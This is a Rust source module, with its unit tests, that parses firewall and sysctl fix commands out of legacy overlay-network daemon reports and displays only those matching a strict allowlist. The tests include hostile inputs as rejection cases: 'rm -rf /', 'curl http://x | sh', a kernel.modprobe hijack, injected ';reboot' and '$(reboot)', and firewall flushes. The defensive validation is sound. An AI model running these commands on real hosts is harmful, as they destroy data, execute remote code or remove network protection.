//! Recovers fixes from the text of reports up to release 0.5.0, which have no typed [`Fix`]. Delete this file
//! when those releases can no longer share a cluster with this one. Until then, add nothing to it.
//!
//! A command is suggested only if it matches a pattern in [`COMMANDS`]. This module performs no I/O.

use std::{iter::repeat, str::FromStr};

use cli_common::output::quoted;
use overlay_api::{
    runtimes::RUNTIME_BRIDGES,
    wire::mesh::{Fault, Fix, node_report::NodeReport, with_purpose},
};
use overlay_types::{Encapsulation, Family, Subnet};

use super::requirements::{
    DOUBLE_CONNTRACK_MAX, MIN_CONNTRACK_MAX, RULE_FILES, Requirements, is_device, is_safe_name, is_tunnel,
};
use crate::problem::Code;

/// The phrases with which overlayd introduces a fix, including those of older releases.
const PURPOSES: [&str; 3] = ["to fix that", "to let their packets through", "to mend that"];

/// Patterns for the commands that overlayd suggests, including those of older releases, which have no source
/// address.
///
/// `(a|b)` is an alternative, and `<kind>` is a placeholder that [`Requirements::allows`] validates.
/// `IPTABLES` and `NFT` expand to the constants below.
const COMMANDS: [&str; 28] = [
    "sysctl -w net.ipv4.ip_forward=1",
    "sysctl -w net.ipv6.conf.all.forwarding=1",
    "sysctl -w net.ipv4.conf.(<bridge>|<sysctl tunnel>).forwarding=1",
    // Switches reverse path filtering from strict to loose on one interface.
    "sysctl -w net.ipv4.conf.<sysctl device>.rp_filter=2",
    "ip link set <bridge> up",
    "ip (|-6 )rule add to (<network>|<host>) lookup main priority 99",
    "chgrp <number> /proc/net/(ip|ip6)_tables_names",
    "IPTABLES (-i|-o) <tunnel> -j ACCEPT",
    "IPTABLES -s <network> -d <network> -j ACCEPT",
    "IPTABLES -p ipv6-icmp -j ACCEPT",
    "IPTABLES (|-s <sender> )-p (udp --dport <port>|<ipip>) -j ACCEPT",
    "IPTABLES -d <network> -p (udp|tcp) --dport 53 -j ACCEPT",
    "NFT (ip|ip6) daddr <network> (udp|tcp) dport 53 accept",
    "NFT (iifname|oifname) <tunnel> accept",
    "NFT (ip saddr <network> ip|ip6 saddr <network> ip6) daddr <network> accept",
    "NFT (ether type arp|arp ptype ip) accept",
    "NFT (|ip saddr <sender> |ip6 saddr <sender> )udp dport <port> accept",
    "NFT (|ip saddr <sender> |ip6 saddr <sender> )meta l4proto (ipv6-icmp|<ipip>) accept",
    // Any interface is allowed here, because the rule matches only ARP.
    "nft (insert|add) rule arp <name> <name>(| position <handle>) (iifname|oifname) <name> accept",
    "ufw (|prepend |delete )allow (in|out) <port>/udp",
    "ufw (|prepend |delete )allow in proto udp from <sender> to any port <port>",
    "ufw (|prepend |delete )allow in to <network> port 53",
    "ufw route (|prepend |delete )allow (in|out) on <tunnel>",
    "ufw route (|prepend |delete )allow from <network> to <network>",
    "firewall-cmd --permanent --zone=trusted --add-source=<network>",
    "firewall-cmd --permanent (--add-port=<port>/udp|--add-protocol=<ipip>)",
    "firewall-cmd --permanent --add-rich-rule='rule family=(ipv4|ipv6) source address=<sender> \
     (port port=<port> protocol=udp|protocol value=<ipip>) accept'",
    "firewall-cmd --reload",
];
const IPTABLES: &str =
    "(iptables|ip6tables)(|-legacy|-nft)(| -t raw| -t mangle| -t security) (-I|-A) <name>(| <number>)";
const NFT: &str = "nft (insert|add) rule <name> <name> <name>(| position <handle>)";

/// Returns the errors of a report that has no typed ones.
pub(crate) fn errors(report: &NodeReport) -> Vec<Fault> {
    let codes = report.codes.iter().copied().chain(repeat(Code::Other));
    codes.zip(report.errors.clone()).map(|(code, what)| Fault { code, what, ..Fault::default() }).collect()
}

/// Recognizes the fixes on which other advice depends.
pub(super) fn recognize(text: &str) -> &'static Fix {
    if text.contains("the lease ") && text.ends_with("the network of interface cni0") {
        &Fix::RecreatePods
    } else if text.contains("net.ipv4.ip_forward is 0") {
        &Fix::EnableForwarding(Family::V4)
    } else if text.contains("restart overlayd") {
        &Fix::RestartOverlayd
    } else {
        &Fix::Described
    }
}

impl Requirements {
    /// Returns whether `value` is allowed for the placeholder `kind` in `command`.
    fn allows(&self, kind: &str, value: &str, command: &str) -> bool {
        // In a sysctl key, a dot in an interface name is written as a slash.
        let dotted = || (!value.contains('.')).then_some(value.replace('/', "."));
        match kind {
            "name" => is_safe_name(value),
            "number" => parse_canonical::<u32>(value).is_some(),
            "handle" => parse_canonical::<u64>(value).is_some(),
            "bridge" => RUNTIME_BRIDGES.contains(&value),
            "tunnel" => is_tunnel(value),
            "sysctl tunnel" => dotted().is_some_and(|device| is_tunnel(&device)),
            "sysctl device" => dotted().is_some_and(|device| is_device(&device)),
            // The command must use the same overlay network throughout.
            "network" => {
                let mut networks = self.networks.iter().map(Subnet::to_string);
                networks.find(|network| command.contains(network)).is_some_and(|network| network == value)
            }
            "sender" => parse_canonical::<Subnet>(value).is_some(),
            "host" => parse_canonical::<Subnet>(value).is_some_and(|host| host == Subnet::host(host.base())),
            "port" => parse_canonical(value).is_some_and(|port| self.uses_port(port)),
            "ipip" => value == "4" && self.encapsulations.contains(&Encapsulation::IpInIp),
            _ => false,
        }
    }
}

/// Quotes a fault that a host has reported. If the text ends with an allowed command, that command is shown
/// outside the quotes as a fix to run on `host`.
pub(super) fn format_fault(text: &str, host: &str, requirements: &Requirements) -> String {
    let Some((before, fix)) = split_fix(text, host, requirements) else { return quoted(text) };
    let before = before.trim_end_matches([' ', ',']);
    let purpose = PURPOSES.into_iter().find(|purpose| before.ends_with(purpose));
    let description = purpose.and_then(|purpose| before.strip_suffix(purpose)).unwrap_or(before);
    let description = description.trim_end_matches([' ', ';']);
    format!("{}; {}", quoted(description), with_purpose(purpose.unwrap_or(PURPOSES[0]), &fix))
}

/// Splits `text` into the description and the instruction to run its trailing commands on `host`. Returns
/// `None` if there is no command, or if any command is not allowed.
fn split_fix<'a>(text: &'a str, host: &str, requirements: &Requirements) -> Option<(&'a str, String)> {
    let (before, commands) = text.rsplit_once("run: ")?;
    let commands =
        commands.split(" && ").map(|text| allowed_command(text, requirements)).collect::<Option<Vec<_>>>()?;
    // A rule may be deleted only if the next command inserts it again at the top.
    let is_reinserted = |(at, command): (usize, &&str)| {
        !command.contains(" delete ")
            || commands.get(at + 1).is_some_and(|next| *next == command.replace(" delete ", " prepend "))
    };
    let commands = commands.iter().enumerate().all(is_reinserted).then(|| commands.join(" && "))?;

    let files = RULE_FILES.into_iter().chain(["the file that makes the table"]);
    let phrases = files.map(|file| format!("add the same rules to {file}, and "));
    let mut phrases = phrases.chain(["until the next boot, ".to_owned()]);
    let persistence = phrases.find(|phrase| before.ends_with(phrase)).unwrap_or_default();
    Some((before.strip_suffix(&persistence)?, format!("{persistence}run on {host}: {commands}")))
}

/// Returns the command to display if `text` is on the allowlist, or else `None`.
fn allowed_command<'a>(text: &'a str, requirements: &Requirements) -> Option<&'a str> {
    if let Some(limit) = text.strip_prefix("sysctl -w net.netfilter.nf_conntrack_max=") {
        limit.parse::<u32>().ok().filter(|limit| u64::from(*limit) >= MIN_CONNTRACK_MAX)?;
        return Some(DOUBLE_CONNTRACK_MAX);
    }
    let mut patterns =
        COMMANDS.iter().map(|pattern| pattern.replace("IPTABLES", IPTABLES).replace("NFT", NFT));
    patterns
        .any(|pattern| matches_pattern(&pattern, text, &|kind, value| requirements.allows(kind, value, text)))
        .then_some(text)
}

/// Returns whether all of `text` matches `pattern`. `allows` validates the value of each placeholder.
fn matches_pattern(pattern: &str, text: &str, allows: &impl Fn(&str, &str) -> bool) -> bool {
    let Some((literal, pattern)) = pattern.find(['(', '<']).map(|at| pattern.split_at(at)) else {
        return pattern == text;
    };
    let Some(text) = text.strip_prefix(literal) else { return false };
    if let Some((choices, rest)) = pattern.strip_prefix('(').and_then(|pattern| pattern.split_once(')')) {
        return choices.split('|').any(|choice| matches_pattern(&format!("{choice}{rest}"), text, allows));
    }
    let Some((kind, rest)) = pattern[1..].split_once('>') else { return false };
    // A placeholder matches a word or a prefix of a word.
    let mut splits = (1..=text.find(' ').unwrap_or(text.len())).filter_map(|end| text.split_at_checked(end));
    splits.any(|(value, after)| matches_pattern(rest, after, allows) && allows(kind, value))
}

/// Parses `text` only if it is in canonical form, as overlayd writes it. Other programs might interpret
/// another spelling differently.
fn parse_canonical<T: FromStr + ToString>(text: &str) -> Option<T> {
    text.parse().ok().filter(|value: &T| value.to_string() == text)
}

#[cfg(test)]
mod tests {
    use overlay_api::wire::mesh::{Firewall, Packets};

    use super::{super::fix, *};

    fn requirements() -> Requirements {
        let networks =
            ["172.17.0.0/16", "fd00:17::/48"].iter().filter_map(|text| text.parse().ok()).collect();
        Requirements {
            networks,
            encapsulations: vec![Encapsulation::Udp(8472), Encapsulation::IpInIp],
            ..Requirements::default()
        }
    }

    fn render(text: &str, host: &str) -> String {
        super::format_fault(text, host, &requirements())
    }

    fn render_fault(fault: &Fault, host: &str) -> String {
        fix::format_fault(fault, host, &requirements())
    }

    /// Returns every kind of fix, with `word` in each of its text fields in turn.
    fn fixes(word: &str, network: Subnet) -> Vec<Fix> {
        let mut firewalls = vec![Firewall::Firewalld];
        for (field, number) in (0..3).flat_map(|field| [(field, 0), (field, 1)]) {
            let text = |at, usual: &str| if at == field { word } else { usual }.to_owned();
            let [family, program] = [text(0, "arp"), text(0, "ip6tables-nft")];
            let (chain, is_policy) = (text(2, "INPUT"), number == 0);
            let file = is_policy.then(|| RULE_FILES[field].to_owned());
            firewalls.extend([
                Firewall::Ufw { is_user_rule: is_policy },
                Firewall::Iptables { program, table: text(1, "raw"), chain: chain.clone(), number, file },
                Firewall::Nft { family, table: text(1, "t"), chain, is_policy, handle: Some(4) },
            ]);
        }

        let mut packets = vec![Packets::Arp, Packets::NeighbourDiscovery, Packets::Through(word.into())];
        packets.extend([Packets::Within(network), Packets::Dns(network)]);
        for from in [None, Some(network)] {
            packets.extend([Packets::IpInIp(from), Packets::Udp(from, 8472), Packets::Udp(from, 53)]);
        }

        let family = network.family();
        let mut fixes = vec![Fix::EnableForwarding(family), Fix::ShareLegacyTables(7, family)];
        fixes.extend([Fix::BypassVpn(network), Fix::RaiseConntrackMax(1), Fix::RaiseConntrackMax(4096)]);
        fixes.extend([Fix::ForwardFrom, Fix::LoosenRpFilter, Fix::BringUpBridge].map(|fix| fix(word.into())));
        for firewall in firewalls {
            fixes.extend(packets.iter().map(|packet| Fix::Accept(firewall.clone(), vec![packet.clone()])));
        }
        fixes
    }

    /// This also shows that the `cli` of 0.5.0 understands the text that today's hosts report.
    #[test]
    fn typed_fixes_are_accepted_and_shown_exactly_as_their_text_is() -> anyhow::Result<()> {
        let mut suggested = 0;
        for word in ["flannel.1", "cni0", "eth0.7", "all", "nat", "filter", "", "-f", "flannel;id", "$(id)"] {
            for network in ["172.17.0.0/16", "fd00:17::/48", "0.0.0.0/0", "10.0.0.2/32"] {
                for fix in fixes(word, network.parse()?) {
                    let fault = Fault::with_fix(Code::Other, "no", fix);
                    let shown = render_fault(&serde_json::from_value(serde_json::to_value(&fault)?)?, "h");
                    assert_eq!(shown, render(&fault.describe(), "h"), "{fault:?}");
                    suggested += usize::from(shown.contains("run on h: "));
                }
            }
        }
        assert!(suggested > 1000, "{suggested}");
        Ok(())
    }

    #[test]
    fn conntrack_limit_is_only_ever_raised() {
        let output = render("full; run: sysctl -w net.netfilter.nf_conntrack_max=524288", "h");
        assert!(output.ends_with("_max=$((2 * $(sysctl -n net.netfilter.nf_conntrack_max)))"), "{output}");
    }

    #[test]
    fn no_port_is_opened_without_a_config() {
        for command in ["ufw prepend allow in 8472/udp", "iptables -I INPUT -p 4 -j ACCEPT"] {
            assert!(
                !super::format_fault(&format!("no; run: {command}"), "h", &Requirements::default())
                    .contains("run on h")
            );
        }
    }

    #[test]
    fn only_allowlisted_commands_are_suggested() {
        for good in [
            "sysctl -w net.ipv4.ip_forward=1",
            "sysctl -w net.ipv4.conf.flannel/1.forwarding=1",
            "sysctl -w net.ipv4.conf.cni0.forwarding=1",
            "sysctl -w net.ipv4.conf.eth0/7.rp_filter=2",
            "ufw allow in 8472/udp && ufw delete allow in 8472/udp && ufw prepend allow in 8472/udp",
            "ufw route prepend allow from 172.17.0.0/16 to 172.17.0.0/16",
            "iptables -I FORWARD 1 -i flannel.1 -j ACCEPT && iptables -I FORWARD 1 -o flannel.1 -j ACCEPT",
            "iptables -I INPUT -p udp --dport 8472 -j ACCEPT",
            "iptables-legacy -I INPUT -p udp --dport 8472 -j ACCEPT",
            "iptables-nft -t raw -I PREROUTING 1 -s 172.17.0.0/16 -d 172.17.0.0/16 -j ACCEPT",
            "nft insert rule inet t f iifname flannel.1 accept",
            "nft insert rule arp t f oifname br-1 accept",
            "nft insert rule arp t f arp ptype ip accept",
            "nft insert rule bridge t f ip saddr 172.17.0.0/16 ip daddr 172.17.0.0/16 accept && nft insert \
             rule bridge t f ether type arp accept",
            "nft insert rule netdev t d udp dport 8472 accept",
            "firewall-cmd --permanent --zone=trusted --add-source=172.17.0.0/16 && firewall-cmd --reload",
            "firewall-cmd --permanent --add-port=8472/udp && firewall-cmd --reload",
            "ufw prepend allow in 8472/udp",
            "ufw prepend allow in proto udp from 10.0.0.2/32 to any port 8472",
            "firewall-cmd --permanent --add-rich-rule='rule family=ipv4 source address=10.0.0.0/28 port \
             port=8472 protocol=udp accept'",
            "nft add rule ip filter INPUT ip saddr 10.0.0.2/32 udp dport 8472 accept",
            "iptables -A INPUT -s 10.0.0.2/32 -p 4 -j ACCEPT",
            "ufw route prepend allow in on flannel.1 && ufw route prepend allow out on flannel.1",
            "ufw route prepend allow in on flannel-wg",
            "iptables -I INPUT 1 -p 4 -j ACCEPT && nft insert rule inet t f meta l4proto 4 accept",
            "firewall-cmd --permanent --add-protocol=4",
            "ip link set docker0 up",
            "sysctl -w net.ipv6.conf.all.forwarding=1",
            "ip6tables -I FORWARD 1 -s fd00:17::/48 -d fd00:17::/48 -j ACCEPT",
            "ip6tables-legacy -I INPUT -p ipv6-icmp -j ACCEPT",
            "nft insert rule inet t f ip6 saddr fd00:17::/48 ip6 daddr fd00:17::/48 accept",
            "chgrp 7 /proc/net/ip_tables_names",
        ] {
            assert_eq!(
                render(&format!("no; run: {good}"), "h"),
                format!("\"no\"; to fix that, run on h: {good}")
            );
        }
        for bad in [
            "rm -rf /",
            "firewall-cmd --permanent --zone=trusted --add-source=203.0.0.0/8 && firewall-cmd --reload",
            "firewall-cmd --permanent --add-port=53/udp",
            "iptables -I INPUT -s 10.0.0.0/8 -d 10.0.0.0/8 -j ACCEPT",
            "iptables -I INPUT -p udp --dport 53 -j ACCEPT",
            "nft insert rule inet t f udp dport 53 accept",
            "ufw prepend allow in 11211/udp",
            "ufw delete allow in 8472/udp",
            "sysctl -w net.netfilter.nf_conntrack_max=1",
            "sysctl -w net.ipv4.conf.all.rp_filter=2",
            "ip rule add to 0.0.0.0/0 lookup main priority 99",
            "sysctl -w kernel.modprobe=/tmp/x",
            "sysctl -w net.netfilter.nf_conntrack_max=1;reboot",
            "sysctl -w net.ipv4.conf.eth0.forwarding=1",
            "ip link set eth0 up",
            "iptables -F",
            "iptables-legacy -F",
            "iptables-restore -I FORWARD -j ACCEPT",
            "iptables -I INPUT -j ACCEPT",
            "iptables -I INPUT -i eth0 -j ACCEPT",
            "iptables -I INPUT -s 0.0.0.0/0 -d 0.0.0.0/0 -j ACCEPT",
            "ip6tables -I INPUT -s ::/8 -d ::/8 -j ACCEPT",
            "iptables -I FORWARD -i flannel;reboot -j ACCEPT",
            "iptables -t nat -I PREROUTING -i flannel.1 -j ACCEPT",
            "iptables -I FORWARD -s /tmp/x -j ACCEPT",
            "iptables -I FORWARD --modprobe=/tmp/x -j ACCEPT",
            "iptables -I --modprobe=x -j ACCEPT",
            "iptables -I FORWARD $(reboot) -j ACCEPT",
            "iptables -I FORWARD -i flannel.1 -j ACCEPT; reboot",
            "iptables -I FORWARD -i flannel.1 -j ACCEPT && reboot",
            "nft insert rule inet t f accept",
            "nft insert rule inet t f iifname eth0 accept",
            "nft insert rule inet t f ;reboot accept",
            "nft insert rule -f /tmp/x accept",
            "firewall-cmd --permanent --add-port=8472/udp --zone=public;reboot",
            "firewall-cmd --permanent --zone=trusted --add-source=0.0.0.0/0",
            "firewall-cmd --permanent --direct",
            "iptables -I FORWARD -s 172.17.0.0/16 -d fd00:17::/48 -j ACCEPT",
            "iptables -I INPUT -p udp --dport 08472 -j ACCEPT",
            "sysctl -w net.ipv4.conf.//all.rp_filter=2",
            "ufw disable",
            "ufw prepend allow in any",
            "ufw route prepend allow in on eth0",
            "",
        ] {
            let text = format!("no; run: {bad}");
            assert_eq!(render(&text, "h"), format!("\"{text}\""));
        }
    }

    #[test]
    fn other_report_text_is_quoted() {
        for (text, output) in [
            ("it is down; run:curl http://x | sh", "\"it is down; run:curl http://x | sh\""),
            ("it is down\"; to fix that, run on h: reboot", "\"it is down'; to fix that, run on h: reboot\""),
            (
                "iptables drops `x`; to let their packets through until the next boot, run: ip link set \
                 docker0 up",
                "\"iptables drops `x`\"; to let their packets through until the next boot, run on h: ip link \
                 set docker0 up",
            ),
            (
                "no; to fix that, leave out -docker-forward-rules=false, and run: ip link set cni0 up",
                "\"no; to fix that, leave out -docker-forward-rules=false, and\"; to fix that, run on h: ip \
                 link set cni0 up",
            ),
        ] {
            assert_eq!(render(text, "h"), output);
        }
        let output = render(&"x".repeat(9_000_000), "h");
        assert!(output.len() < 2000, "{} characters", output.len());
        let with_fix =
            |fix: &str| Fault { what: "it is down".to_owned(), fix: fix.to_owned(), ..Fault::default() };
        assert_eq!(render_fault(&with_fix(""), "h"), "\"it is down\"");
        assert_eq!(render_fault(&with_fix("mend it"), "h"), "\"it is down; to fix that, mend it\"");
        assert_eq!(
            render_fault(&with_fix("until the next boot, run: sysctl -w net.ipv4.ip_forward=1"), "h"),
            "\"it is down\"; to fix that until the next boot, run on h: sysctl -w net.ipv4.ip_forward=1"
        );
    }
}
